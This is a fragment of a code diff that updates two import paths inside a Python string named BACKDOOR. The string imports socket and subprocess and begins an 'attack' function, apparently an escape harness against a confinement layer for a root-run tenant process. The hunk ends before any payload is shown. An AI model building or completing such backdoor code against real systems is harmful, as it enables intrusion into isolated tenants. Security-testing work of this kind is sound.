@@ -25,8 +25,8 @@ PROGRAM = "/opt/boreal/current/bin/python3 -u /root/tenants.py"
 BACKDOOR = """
 import gc, os, signal, socket, subprocess
 from pathlib import Path
-from deploy import confinement
-from deploy.service.channel import Forked
+from deploy.server import confinement
+from deploy.control.service.channel import Forked
 
 def attack(*_):
     try:
